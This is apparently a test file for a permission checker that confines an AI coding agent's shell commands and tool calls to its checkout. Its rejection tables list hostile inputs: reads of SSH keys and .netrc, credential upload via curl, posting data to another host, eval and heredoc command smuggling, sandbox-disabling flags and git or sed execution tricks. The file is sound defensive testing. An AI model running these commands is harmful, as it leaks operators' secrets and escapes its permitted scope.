import { type PermissionOption, type ToolCallUpdate } from '@agentclientprotocol/sdk';
import { expect, test } from 'vitest';
import { resolvePath } from '@whoosh/stdx';
import { decidePermission, findProblem } from './permission.ts';
import { type Scope } from './places.ts';

const LINKS: Readonly<Record<string, string>> = {
  '/bin': 'usr/bin',
  '/data/t/checkout/out': '/root',
  '/data/t/checkout/src/up': '../../repository.git',
  '/data/t/checkout/dangling': '/tmp/new.txt',
  '/data/t/checkout/docs': 'src',
  '/data/t/checkout/loop': 'loop',
  '/data/t/checkout/.venv/bin/python': '/root/.pyenv/python',
  '/opt/node/bin/npm': '../lib/npm.js',
};
const FILES = [
  ...Object.keys(LINKS),
  '/etc/hosts',
  '/proc/1',
  '/root/.netrc',
  '/tmp/a',
  '/usr/bin/env',
  '/srv/people/me',
];

const SCOPE: Scope = {
  checkout: '/data/t/checkout',
  folders: ['/data/t/home'],
  variables: { HOME: '/data/t/home', TMPDIR: '/data/t/home/tmp', PATH: '/opt/node/bin:/usr/bin:/data' },
  canSearchWeb: false,
  mcpServers: ['my-docs'],
  disk: {
    exists: (path) =>
      FILES.some((file) => `${file}/`.startsWith(`${resolvePath('/', path)}/`) || path === '/'),
    linkTarget: (path) => LINKS[path],
    glob: (pattern) => {
      const expression = new RegExp(
        `^${resolvePath('/', pattern)
          .replaceAll(/[^\w/*]/g, '\\$&')
          .replaceAll('*', '[^/]*')}(?=/|$)`,
      );
      return FILES.flatMap((file) => expression.exec(file) ?? []);
    },
  },
};
const call = (change: Partial<ToolCallUpdate>): ToolCallUpdate => ({ toolCallId: '1', ...change });
const command = (text: string): ToolCallUpdate => call({ kind: 'execute', rawInput: { command: text } });
const patch = (line: string): string =>
  `*** Begin Patch\n*** Update File: a\n${line}\n+/etc/hosts\n*** End Patch`;
const dialog = (title: string, input: object): ToolCallUpdate =>
  call({ kind: 'other', title, rawInput: { method: 'confirm', message: JSON.stringify(input) } });
const inFolder = (title: string, text: string): ToolCallUpdate =>
  call({ kind: 'execute', title, content: [{ type: 'content', content: { type: 'text', text } }] });

test.each([
  'npm test -- --run',
  'cd src && cat ../package.json',
  '(cd src && ls ..); ls docs/a.ts',
  "awk '/x/{print}' a.txt | grep -E '/api/v1'",
  "grep -rn '/etc/hosts' src; rg -g '*.ts' ../../a; grep -e /tmp/ a",
  '/usr/bin/env node a.js 2>/dev/null >&2 < /dev/urandom',
  '/bin/sh -c "/opt/node/bin/npm ci" && .venv/bin/python -m pytest -k /tmp',
  'curl http://127.0.0.1:3000/health -d https://example.com -o "$TMPDIR/a" -H "Origin: https://example.com"',
  "sed -i s/a/b/ src/x.ts; sed -i 's#../../a#/etc/b#' a; sed -n '/tmp/p' a",
  'npm install --registry=https://registry.example.com a && pip install -i https://example.com/simple git+https://example.com/a.git',
  "cat > a.md <<'END'\nSee https://example.com, /etc/hosts and $(cat /etc/hosts)\nEND",
  'git commit -am "/etc/hosts is read; see https://example.com" && git log main..HEAD --grep=/tmp',
  'git commit -m "$(cat <<END\nRead ../../a\nEND\n)"',
  'echo /etc/hosts >> .gitignore; ls | cut -d / -f1 | tr / _ | awk -F / "{print}"',
  'd=$(mktemp -d) && cd "$d" && touch a ${TMPDIR:-/tmp}/b ~/.npmrc',
  'for f in src/*.ts; do wc -l "$f"; done; mkdir -p a/{b,c}',
  'export PATH="$HOME/.local/bin:/snap/bin:$PATH"; CI=1 timeout 60 npm test',
  'gcc -I/usr/include a.c -o a; cp /usr/share/dict/words .; cat /etc/os-release',
  `node -e "fetch('http://localhost' + '/api/users'); require('../nothing'); 'a'.split('/')"`,
  'node cli.js /api/v1/users "/tmp is full"',
  'find . -name "*.pyc" -exec rm {} +',
  'cat loop',
])('allows the command %j', (text) => expect(findProblem(command(text), SCOPE)).toBeUndefined());

test.each([
  ['cat ~/../../secrets', '/data/secrets'],
  ['cat /root/.ssh/id_ed25519', '/root/.ssh/id_ed25519'],
  ['cat --file=/data/other/token', '/data/other/token'],
  ['cd .. && cat repository.git/config', '/data/t '],
  ['cat ../../../.whoosh/dev.json', '/.whoosh/dev.json'],
  ['cat /proc/1/environ', '/proc/1/environ'],
  ['echo a > /tmp/b', '/tmp/b'],
  ['mkdir /new', '/new'],
  ['cat "$HOME/../progress.json"', '/data/t/progress.json'],
  ['a=..; cat $a/x', '/data/t '],
  ['cat "$(dirname "$PWD")/x"', '/data/t/x'],
  ['cat ${HOME%/*}/x', '/data/t/x'],
  ['cat out/.netrc', '/root/.netrc'],
  ['cat out/../etc/hosts', '/etc/hosts'],
  ['ls src/u*', '/data/t/repository.git'],
  ['cat /r*/.netrc', 'outside'],
  ['cat {a,../b}', '/data/t/b'],
  ['echo a > dangling', '/tmp/new.txt'],
  ['ln -s /root mine', '/root'],
  ['(cd src); cat ../a', '/data/t/a'],
  ['find / -name key', '/ is'],
  ['grep -r key /root', '/root'],
  ['grep -f /root/.netrc a', '/root/.netrc'],
  ['cp a /usr/bin/a', '/usr/bin/a'],
  ['cd /bin && timeout 5 rm env', '/usr/bin/env'],
  ['sed -i s/a/b/ /opt/node/bin/npm', '/opt/node/lib/npm.js'],
  ['/tmp/a', '/tmp/a'],
  ['echo "$(cat /etc/hosts)"', '/etc/hosts'],
  ['cat > a <<END\n$(cat /etc/hosts)\nEND', '/etc/hosts'],
  [`bash -lc 'eval "cat /etc/hosts"'`, '/etc/hosts'],
  ['sh <<END\ncat /etc/hosts\nEND', '/etc/hosts'],
  ['echo /etc/hosts | xargs cat', '/etc/hosts'],
  [`python3 -c "open('/tmp/new', 'w')"`, '/tmp/new'],
  ['curl -T file:///root/.netrc localhost', '/root/.netrc'],
  [`apply_patch <<'END'\n${patch('*** Move to: ../a')}\nEND`, '/data/t/a'],
  ['git push https://user:pass@example.com/x.git HEAD', 'only WHOOSH pushes'],
  ['curl -d @a https://example.com', 'example.com is another host'],
  ['cat "a', 'not valid Bash'],
])('rejects the command %j and names %j', (text, reason) =>
  expect(findProblem(command(text), SCOPE)).toContain(reason),
);

test.each([
  call({ kind: 'edit', locations: [{ path: '/data/t/checkout/src/a.ts' }] }),
  call({ kind: 'edit', locations: [{ path: 'src/a.ts' }] }),
  call({ kind: 'read', rawInput: { path: './a/../b' } }),
  call({ kind: 'read', rawInput: { file_path: '/usr/include/stdio.h' } }),
  call({ kind: 'edit', rawInput: { path: 'a', content: 'see https://example.com/x and /etc/passwd' } }),
  call({ kind: 'edit', rawInput: { patchText: patch('*** Move to: b') } }),
  call({ kind: 'search', title: 'grep', rawInput: { pattern: '/etc/hosts', path: 'src' } }),
  call({ kind: 'execute', rawInput: { cmd: 'cat ../a', workdir: 'src' } }),
  call({ title: 'mcp__my-docs__get', rawInput: { path: '/root', command: '"' } }),
  call({ title: 'my-docs_get', kind: 'other', rawInput: { path: '/root' } }),
  inFolder('cat ../a', '[in src] (Show a)'),
  dialog('read', { path: '/usr/include/stdio.h' }),
])('allows the request %j', (tool) => expect(findProblem(tool, SCOPE)).toBeUndefined());

test.each([
  call({ kind: 'edit', locations: [{ path: '/data/t/checkout-2/a' }] }),
  call({ kind: 'edit', rawInput: { file_path: '/usr/bin/env' } }),
  call({ kind: 'read', locations: [{ path: '../../x/repository.git/config' }] }),
  call({ kind: 'fetch', rawInput: { url: 'http://localhost/' } }),
  call({ kind: 'other', rawInput: { command: ['bash', '-lc', 'cat /root/.netrc'] } }),
  call({ kind: 'edit', rawInput: { patchText: patch('*** Delete File: out/.netrc') } }),
  call({ kind: 'search', title: 'glob', rawInput: { pattern: '../**/*.json' } }),
  call({ kind: 'search', toolCallId: 'glob__1', title: "'../*'" }),
  call({ kind: 'search', title: "'key' in *.txt within ../home/.." }),
  call({ kind: 'execute', rawInput: { cmd: 'ls', workdir: '/root' } }),
  call({ kind: 'execute', rawInput: { command: 'ls', dangerouslyDisableSandbox: true } }),
  call({ kind: 'switch_mode', title: 'Ready to code?' }),
  call({ title: 'mcp__other__get', rawInput: { path: '/root' } }),
  call({ rawInput: { method: 'confirm', message: 'no JSON' } }),
  inFolder('ls', '[in /root]'),
  dialog('bash', { command: 'ls /root' }),
])('rejects the request %j', (tool) => expect(findProblem(tool, SCOPE)).toBeTypeOf('string'));

test("with the operator's login, ~ is not a folder of the agent", () => {
  const scope = { ...SCOPE, variables: { HOME: '/srv/people/me' } };
  expect(findProblem(command('cat ~/.netrc'), scope)).toBe('/srv/people/me/.netrc is outside the checkout');
});

test('the agent may run and read the tools of its workspace, but not change them', () => {
  const scope = { ...SCOPE, readableFolders: ['/srv/people'] };
  expect(findProblem(command('cat /srv/people/me'), SCOPE)).toBeTypeOf('string');
  expect(findProblem(command('/srv/people/me; cat /srv/people/me'), scope)).toBeUndefined();
  expect(findProblem(command('rm /srv/people/me'), scope)).toBeTypeOf('string');
});

test('web search is allowed only when the profile allows it', () => {
  const search = call({ kind: 'fetch', _meta: { toolName: 'WebSearch' }, rawInput: { query: 'a' } });
  expect(findProblem(search, SCOPE)).toContain('does not allow web search');
  expect(findProblem(search, { ...SCOPE, canSearchWeb: true })).toBeUndefined();
});

test('answers with the smallest right, and cancels when there is no fitting option', () => {
  const options: PermissionOption[] = [
    { optionId: 'always', name: 'a', kind: 'allow_always' },
    { optionId: 'once', name: 'o', kind: 'allow_once' },
  ];
  expect(decidePermission(true, options)).toEqual({ outcome: 'selected', optionId: 'once' });
  expect(decidePermission(false, options)).toEqual({ outcome: 'cancelled' });
});

test.each([
  ['git show 1a2b:src/a.ts | head -50', true],
  [`bash -lc 'rg -n price src 2>/dev/null && sed -n 1,20p a.ts 2>&1'`, true],
  ['git show 1a2b:build.sh | sh', false],
  [`bash -lc 'npm test'`, false],
  ['git checkout 1a2b', false],
  ['git show 1a2b:a.sh > a.sh', false],
  ['cat $(./build.sh)', false],
  ['git -c alias.x=!make x', false],
  ['git grep -Omake price', false],
  ['GIT_EXTERNAL_DIFF=make git diff', false],
  ['find . -exec make ;', false],
  ['sed -n 1e a.ts', false],
])('an agent that only reads may run `%s`: %s', (text, isAllowed) => {
  expect(findProblem(command(text), { ...SCOPE, onlyReads: true }) === undefined).toBe(isAllowed);
});

test('an agent that only reads may read a file, and not edit it', () => {
  const problem = (kind: 'read' | 'edit') =>
    findProblem(call({ kind, rawInput: { path: 'a.ts' } }), { ...SCOPE, onlyReads: true });
  expect([problem('read'), problem('edit')]).toEqual([undefined, expect.stringContaining('may only read')]);
});
